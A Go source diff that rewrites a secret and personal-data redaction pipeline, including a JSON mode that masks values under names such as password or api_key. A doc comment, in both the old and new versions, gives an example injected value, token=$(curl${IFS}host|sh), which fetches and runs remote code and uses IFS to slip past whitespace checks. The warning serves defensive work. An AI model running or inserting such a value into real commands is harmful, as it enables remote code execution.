@@ -1,15 +1,25 @@
 package aep
 
 import (
-	"regexp"
+	"cmp"
+	"fmt"
+	"slices"
 	"strings"
-	"sync"
+
+	"github.com/go-json-experiment/json/jsontext"
 )
 
-// Redactor is the pipeline of AEP-0003 §9 item 4. The zero value replaces secrets and personal data.
+// What a Redactor puts in place of a secret and of personal data.
+const (
+	SecretPlaceholder = "[REDACTED:secret]"
+	PIIPlaceholder    = "[REDACTED:pii]"
+)
+
+// Redactor is the pipeline of AEP-0003 §9 item 4: secrets, listed values, home directories, personal data.
+// The zero value does all but the listed values. Its time is linear in the length of the text.
 type Redactor struct {
 	Secrets []string // values that the operator lists as secret
-	Homes   []string // home directories, which become ~
+	Homes   []string // home directories, which become ~; if there is none, all in /home, /Users and C:\Users
 	KeepPII bool     // leaves e-mail addresses and phone numbers
 }
 
@@ -18,9 +28,8 @@ type Replacement struct {
 	Text, With string
 }
 
-var secrets = sync.OnceValue(func() *regexp.Regexp {
-	return regexp.MustCompile(`(?i)(password|passwd|secret|api[_-]?key|token)\s*[=:]\s*\S+`)
-})
+// span is a piece of a text, by its bytes.
+type span struct{ start, end int }
 
 // Text returns text after the pipeline.
 func (r Redactor) Text(text string) string {
@@ -28,15 +37,94 @@ func (r Redactor) Text(text string) string {
 	return text
 }
 
-// Explain returns what Text does, and what was replaced. A placeholder can hide code, as in token=$(curl …|sh).
+// Explain returns what Text does, and all that was replaced, in the order of the text.
+// Whoever shows a command for approval has to look at it: a placeholder can hide code, as in token=$(curl${IFS}host|sh).
 func (r Redactor) Explain(text string) (string, []Replacement) {
-	var replaced []Replacement
-	text = secrets().ReplaceAllStringFunc(text, func(s string) string {
-		replaced = append(replaced, Replacement{strings.Clone(s), "[REDACTED:secret]"})
-		return "[REDACTED:secret]"
-	})
-	return text, replaced
+	run := redaction{steps: []step{{r.findSecrets, SecretPlaceholder}, {r.findHomes, "~"}}}
+	if !r.KeepPII {
+		run.steps = append(run.steps, step{findPII, PIIPlaceholder})
+	}
+	run.write(text, 0)
+	return run.out.String(), run.replaced
 }
 
-// JSON applies the pipeline to all strings of a JSON value.
-func (r Redactor) JSON(value []byte) ([]byte, error) { return value, nil }
+type step struct {
+	find func(text string) []span
+	with string
+}
+
+type redaction struct {
+	steps    []step
+	out      strings.Builder
+	replaced []Replacement
+}
+
+// write applies step i, and the later steps to the text between its findings. So no step sees a placeholder of another.
+func (r *redaction) write(text string, i int) {
+	if i == len(r.steps) || text == "" {
+		r.out.WriteString(text)
+		return
+	}
+	done, with := 0, r.steps[i].with
+	for _, s := range merge(r.steps[i].find(text)) {
+		r.write(text[done:s.start], i+1)
+		r.out.WriteString(with)
+		if piece := text[s.start:s.end]; piece != with {
+			r.replaced = append(r.replaced, Replacement{piece, with})
+		}
+		done = s.end
+	}
+	r.write(text[done:], i+1)
+}
+
+// merge sorts spans and joins those that overlap, so that one rule cannot break up what another would have found.
+func merge(spans []span) []span {
+	slices.SortFunc(spans, func(a, b span) int { return cmp.Compare(a.start, b.start) })
+	merged := spans[:0]
+	for _, s := range spans {
+		if last := len(merged) - 1; last >= 0 && s.start < merged[last].end {
+			merged[last].end = max(merged[last].end, s.end)
+		} else {
+			merged = append(merged, s)
+		}
+	}
+	return merged
+}
+
+// JSON applies the pipeline to all strings of a JSON value, names too. Below a name such as password or api_key,
+// every string and number is a secret. Names that become equal get a number.
+func (r Redactor) JSON(value []byte) ([]byte, error) {
+	compact := jsontext.Value(slices.Clone(value))
+	if err := compact.Compact(jsontext.AllowDuplicateNames(false), jsontext.AllowInvalidUTF8(false)); err != nil {
+		return nil, syntax(err)
+	}
+	if deeperThan(compact, MaxDepth) {
+		return nil, fmt.Errorf("the JSON has more than %d levels", MaxDepth)
+	}
+	return r.value(compact, false), nil
+}
+
+func (r Redactor) value(value jsontext.Value, secret bool) []byte {
+	switch kind := value.Kind(); {
+	case secret && (kind == '"' || kind == '0'):
+		return quote(SecretPlaceholder)
+	case kind == '"':
+		return quote(r.Text(string(unquote(value))))
+	case kind == '[':
+		return rewriteArray(value, func(_ int, element jsontext.Value) []byte { return r.value(element, secret) })
+	case kind != '{':
+		return value
+	}
+	out, taken, n := []byte{'{'}, map[string]bool{}, 1
+	for name, member := range members(value) {
+		redacted := strings.ToValidUTF8(r.Text(name), "\uFFFD")
+		unique := redacted
+		for taken[unique] {
+			n++
+			unique = fmt.Sprintf("%s#%d", redacted, n)
+		}
+		taken[unique] = true
+		out = appendMember(out, unique, r.value(member, secret || isSecretName(name)))
+	}
+	return append(out, '}')
+}
